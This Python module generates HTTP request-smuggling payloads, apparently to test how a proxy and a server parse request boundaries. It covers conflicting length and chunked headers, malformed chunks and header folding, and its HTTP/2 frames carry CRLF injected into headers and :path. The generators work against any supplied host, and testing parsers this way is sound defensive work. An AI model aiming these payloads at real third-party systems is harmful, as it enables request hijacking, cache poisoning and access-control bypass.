"""Requests whose end a proxy and a server might see at different bytes.

The named ones follow RFC 9112, section 11.2, and the attacks that PortSwigger and the HTTP Garden have published.
"""

import re
from collections.abc import Iterator
from itertools import product

NEXT = "GET /livez HTTP/1.1\nHost: h\nConnection: close\n\n"
"""A request that a proxy could parse either as the next one or as part of the body."""
POST = "POST /v1/bus HTTP/1.1\nHost: h\n"
CHUNKED = f"{POST}Transfer-Encoding: chunked\n\n"


def to_wire(text: str) -> bytes:
    return text.replace("\n", "\r\n").encode("latin-1")


AMBIGUOUS = {
    "a length and chunks": f"{POST}Content-Length: 4\nTransfer-Encoding: chunked\n\n0\n\n",
    "chunks and a length": f"{POST}Transfer-Encoding: chunked\nContent-Length: 4\n\n0\n\n",
    "two lengths": f"{POST}Content-Length: 3\nContent-Length: 4\n\nabc",
    "the same length twice": f"{POST}Content-Length: 3\nContent-Length: 3\n\nabc",
    "a list of lengths": f"{POST}Content-Length: 3, 3\n\nabc",
    "a length with a sign": f"{POST}Content-Length: +3\n\nabc",
    "a length with an underscore": f"{POST}Content-Length: 1_0\n\nabcdefghij",
    "a length in hexadecimal": f"{POST}Content-Length: 0x3\n\nabc",
    "a length in other digits": f"{POST}Content-Length: \xb3\n\nabc",
    "an empty length": f"{POST}Content-Length: \n\nabc",
    "a space before the colon": f"{POST}Transfer-Encoding : chunked\n\n0\n\n",
    "a space before the colon of the length": f"{POST}Content-Length : 3\n\nabc",
    "chunked twice": f"{POST}Transfer-Encoding: chunked, chunked\n\n0\n\n",
    "chunked, but not last": f"{POST}Transfer-Encoding: chunked, identity\n\n0\n\n",
    "chunked in a line, identity in another": f"{POST}Transfer-Encoding: chunked\nTransfer-Encoding: identity\n\n0\n\n",
    "identity and a length": f"{POST}Transfer-Encoding: identity\nContent-Length: 3\n\nabc",
    "an unknown coding": f"{POST}Transfer-Encoding: xchunked\n\n0\n\n",
    "a vertical tab": f"{POST}Transfer-Encoding: \x0bchunked\n\n0\n\n",
    "chunks in HTTP/1.0": f"{POST.replace('1.1', '1.0')}Transfer-Encoding: chunked\n\n0\n\n",
    "a chunk's size with 0x": f"{CHUNKED}0x1\nx\n0\n\n",
    "a chunk's size below zero": f"{CHUNKED}-1\nx\n0\n\n",
    "a chunk's size beyond 64 bits": f"{CHUNKED}{'f' * 17}\nx\n0\n\n",
    "a chunk that is longer than its size": f"{CHUNKED}1\nxyz0\n\n",
    "a folded header": "GET /livez HTTP/1.1\nHost: h\nX: a\n b\n\n",
    "a folded host": "GET /livez HTTP/1.1\nHost: h\n .example\n\n",
    "a first header that begins with a space": "GET /livez HTTP/1.1\n Host: h\n\n",
    "a header without a colon": "GET /livez HTTP/1.1\nHost: h\nX\n\n",
    "a header without a name": "GET /livez HTTP/1.1\nHost: h\n: x\n\n",
    "a name with a space": "GET /livez HTTP/1.1\nHost: h\nX Y: z\n\n",
    "a header with a zero byte": "GET /livez HTTP/1.1\nHost: h\nX: a\0b\n\n",
    "tabs in the first line": "GET\t/livez\tHTTP/1.1\nHost: h\n\n",
    "another version": "GET /livez HTTP/1.2\nHost: h\n\n",
    "the preface of HTTP/2": "PRI * HTTP/2.0\n\nSM\n\n",
    "only an authority": "GET h:80 HTTP/1.1\nHost: h\n\n",
    "an invalid target": "GET \\livez HTTP/1.1\nHost: h\n\n",
    "an unknown method": "SMUGGLE /livez HTTP/1.1\nHost: h\n\n",
}
BAD_LINE_ENDINGS = {
    "lines that end with a line feed alone": to_wire(NEXT).replace(b"\r\n", b"\n"),
    "one header that does": b"GET /livez HTTP/1.1\r\nHost: h\nX: y\r\n\r\n",
    "a carriage return alone": b"GET /livez HTTP/1.1\r\nHost: h\rX: y\r\n\r\n",
    "chunks that end with a line feed alone": to_wire(CHUNKED) + b"1\nx\n0\n\n",
    "a line feed in a chunk's extension": to_wire(CHUNKED) + b"1;a\nx\r\n0\r\n\r\n",
}
_METHODS = ("POST", "GET", "HEAD", "OPTIONS", "DELETE", "CONNECT")
_EXTRAS = (
    "",
    "Connection: upgrade\nUpgrade: websocket\n",
    "Connection: upgrade\nUpgrade: h2c\n",
    "Connection: keep-alive, content-length, transfer-encoding\n",
    "Expect: 100-continue\n",
)


def http1_attacks(host: str, path: str, hidden: str) -> Iterator[bytes]:
    """Yield requests for `path` that try to have `hidden` parsed as the start of another request."""
    for named in (*map(to_wire, AMBIGUOUS.values()), *BAD_LINE_ENDINGS.values()):
        addressed = re.sub(rb"/v1/bus|/livez", path.encode(), named).replace(b"Host: h", f"Host: {host}".encode())
        yield addressed + to_wire(hidden)
    size = len(to_wire(hidden))
    chunks = f"{size:x}\n{hidden}\n0\n\n"
    bodies = (
        f"Content-Length: {size}\n\n{hidden}",
        f"Transfer-Encoding: chunked\n\n{chunks}",
        f"Transfer-Encoding: xchunked\n\n{hidden}",
        f"Content-Length: {size + 5}\nTransfer-Encoding: chunked\n\n0\n\n{hidden}",
        f"Content-Length: {size + 5}\nTransfer_Encoding: chunked\n\n0\n\n{hidden}",
    )
    for method, extra, body in product(_METHODS, _EXTRAS, bodies):
        yield to_wire(f"{method} {path} HTTP/1.1\nHost: {host}\n{extra}{body}")
    for method, body in product(_METHODS, bodies):
        yield to_wire(f"{method} {path} HTTP/1.0\nHost: {host}\nConnection: keep-alive\n{body}")


def http2_attacks(host: str, path: str, hidden: str) -> Iterator[bytes]:
    """Like `http1_attacks`, for a proxy that translates HTTP/2 (RFC 9113). Each is a whole connection."""
    body = to_wire(hidden)
    extras: tuple[dict[str, str], ...] = (
        {},
        {"content-length": "0"},
        {"content-length": str(len(body))},
        {"transfer-encoding": "chunked"},
        {"x": "y\r\ncontent-length: 0\r\n\r\n"},
        {":path": f"{path} HTTP/1.1\r\nHost: h\r\n\r\nGET {path}"},
    )
    for method, extra in product(_METHODS, extras):
        target = {} if method == "CONNECT" else {":scheme": "https", ":path": path}
        fields = {":method": method, ":authority": host} | target | extra
        block = b"".join(b"\0" + _literal(name) + _literal(value) for name, value in fields.items())
        settings, headers, data = _frame(4, 0, 0, b""), _frame(1, 4, 1, block), _frame(0, 1, 1, body)
        yield b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n" + settings + headers + data


def _literal(text: str) -> bytes:
    assert len(text) < 127
    return bytes([len(text)]) + text.encode()


def _frame(kind: int, flags: int, stream: int, payload: bytes) -> bytes:
    return len(payload).to_bytes(3) + bytes([kind, flags]) + stream.to_bytes(4) + payload
